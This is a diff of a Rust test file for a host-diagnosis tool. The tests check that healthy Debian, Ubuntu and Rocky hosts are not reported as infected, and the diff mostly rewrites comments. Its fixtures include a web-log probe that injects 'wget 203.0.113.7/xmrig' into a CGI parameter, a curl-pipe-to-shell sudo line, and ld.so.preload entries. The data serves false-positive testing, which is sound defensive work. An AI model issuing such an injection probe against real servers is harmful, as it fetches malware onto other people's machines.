@@ -1,11 +1,11 @@
-//! Healthy hosts as distributions install them: nothing on them may be called an incident, and nobody may be accused.
+//! Tests with healthy hosts in their distribution's default state. No incident or malware may be reported.
 
 use std::path::Path;
 
 use crate::common::{put, read};
 use holdfast_diagnose::model::Report;
 
-/// An init script as Debian's packages write them.
+/// Returns an init script in the style of Debian packages.
 fn lsb(name: &str) -> String {
     format!(
         "#! /bin/sh\n### BEGIN INIT INFO\n# Provides:          {name}\n# Required-Start:    $local_fs $remote_fs $network\n\
@@ -14,7 +14,7 @@ fn lsb(name: &str) -> String {
     )
 }
 
-/// An init script as Red Hat's packages wrote them.
+/// Returns an init script in the style of older Red Hat packages.
 fn chkconfig(name: &str) -> String {
     format!(
         "#!/bin/bash\n#\n# {name}\n# chkconfig: - 50 50\n# description: {name} is started here\n. /etc/rc.d/init.d/functions\n\
@@ -22,7 +22,8 @@ fn chkconfig(name: &str) -> String {
     )
 }
 
-/// Three hosts with what Debian 12, Ubuntu 24.04 and Rocky 9 install, names of ten letters among it.
+/// Creates three hosts with files from Debian 12, Ubuntu 24.04 and Rocky 9. Some harmless init scripts have
+/// ten-letter names, like those that the XorDDoS malware installs.
 fn hosts(folder: &Path) {
     let names =
         ["postgresql", "networking", "cryptdisks", "irqbalance", "keepalived", "prometheus", "supervisor"];
@@ -50,7 +51,8 @@ fn hosts(folder: &Path) {
             std::os::unix::fs::symlink(format!("../init.d/{name}"), link).expect("linked");
         }
     }
-    // Monitoring agents, Raspberry Pi OS and old installers use this file; a comment or nothing loads nothing.
+    // These `ld.so.preload` files must not be reported as malware. Monitoring agents, among others, use the
+    // file legitimately. The second file has only a comment, which loads no library.
     put(folder, "ubuntu/etc/ld.so.preload", "/lib64/liboneagentproc.so\n");
     put(folder, "debian/etc/ld.so.preload", "# /tmp/was-here.so\n\n");
     let rocky = |path: &str, text: &str| put(folder, &format!("rocky/{path}"), text);
@@ -66,7 +68,8 @@ fn hosts(folder: &Path) {
          Mar  3 10:00:09 rocky sudo[9]: root : COMMAND=/bin/sh -c curl -fsSL https://get.docker.com | sh\n\
          Mar  3 10:01:01 rocky CROND[81]: (root) CMD (run-parts /etc/cron.hourly)\n",
     );
-    // What strangers ask of every web server, and what a scanner looks for.
+    // These logs name malware but must not count as an infection. They show probes that any web server
+    // receives, and the checks of a rootkit scanner.
     rocky(
         "var/log/httpd/access_log",
         "203.0.113.9 - - [03/Mar/2025:10:02:00 +0000] \"GET /cgi-bin/x?c=wget+203.0.113.7/xmrig HTTP/1.1\" 404 196\n\
@@ -131,7 +134,7 @@ fn a_preloaded_library_is_classified_by_its_path() {
     }
 }
 
-/// Lines of a syslog, one at each of these seconds of 3 March.
+/// Returns a syslog with one line for each time in `at`, given in seconds after midnight on 3 March.
 fn syslog(at: impl Iterator<Item = u32>) -> String {
     let line = |s| format!("Mar  3 {:02}:{:02}:{:02} n1 systemd[1]: {s}\n", s / 3600, s / 60 % 60, s % 60);
     at.map(line).collect()
@@ -154,10 +157,10 @@ fn a_gap_in_a_continuous_log_counts_as_host_silence() {
     let hour = 3600;
     let hung = syslog((0..12 * hour).step_by(30).filter(|s| !(5 * hour..5 * hour + 1200).contains(s)));
     assert_eq!(silences(&[("syslog", &hung)]), [("n1/var/log/syslog".to_owned(), Some(1230))]);
-    // The burst of a boot and then one line an hour, as an idle host writes them.
+    // An idle host logs a burst at boot and then one line per hour. These regular gaps must not be reported.
     let idle = syslog((0..400).chain((1..12).map(|h| h * hour)));
     assert_eq!(silences(&[("syslog", &idle)]), []);
-    // One log alone rests for 20 minutes while another one goes on.
+    // The 20-minute gap in `syslog` must not be reported if `messages` has lines during that time.
     let rest = syslog((0..12 * hour).step_by(60));
     assert_eq!(silences(&[("syslog", &hung), ("messages", &rest)]), []);
 }
@@ -175,7 +178,8 @@ fn gaps_in_package_manager_logs_are_not_host_silence() {
     let apt = bursts(&|day, s| format!("Start-Date: {}\nCommandline: apt-get install x\n", iso(day, s)));
     let dnf =
         bursts(&|day, s| format!("{}+0000 DEBUG loaded plugin: builddep\n", iso(day, s).replace(' ', "T")));
-    // One daemon's own log, and the logins of a host that nobody logs in to.
+    // A long gap in a rarely written log must not be reported either. An example is `auth.log` on a host
+    // without logins.
     let auth = syslog((0..400).chain(40_000..40_400));
     let files = [
         ("dpkg.log", &dpkg),
@@ -193,7 +197,8 @@ fn gaps_in_package_manager_logs_are_not_host_silence() {
     assert_eq!(silences(&files.map(|(name, text)| (name, text.as_str()))), []);
 }
 
-/// A kernel's log of one boot and another, and a syslog that has the words of the shutdown between them, or has not.
+/// Analyses a kernel log with two boots. `userspace` adds a syslog, which has a shutdown message if `orderly`
+/// is set.
 fn rebooted(orderly: bool, userspace: bool) -> Report {
     let dir = tempfile::tempdir().expect("a folder");
     let kernel = |minute: u32| {
@@ -227,7 +232,7 @@ fn a_kernels_log_alone_does_not_say_that_a_host_was_reset() {
     assert_eq!(seen(&alone), Vec::<String>::new());
     let missing = alone.missing_evidence.iter().filter(|m| m.decides.contains("orderly shutdown")).count();
     assert_eq!(missing, 2, "{:?}", alone.missing_evidence);
-    // Nothing about the ordinary lines around a reboot in order.
+    // A clean reboot is not an incident, so the lines around it must not appear in `new_lines`.
     assert_eq!(rebooted(true, true).new_lines.len(), 0);
 }
 
@@ -243,7 +248,8 @@ fn a_boot_is_when_the_kernel_started_and_not_when_a_late_logger_did() {
          Mar  3 10:00:01 n1 cron[7]: (CRON) INFO (Running @reboot jobs)\n\
          Mar  3 10:01:00 n1 kernel: [ 4860.000000] a\n",
     );
-    // What the kernel still has: dated by the same start.
+    // This dmesg line has only an uptime. It must be dated from the real boot time (08:40), not from the
+    // first syslog timestamp (10:00).
     put(
         dir.path(),
         "n1/commands/dmesg",
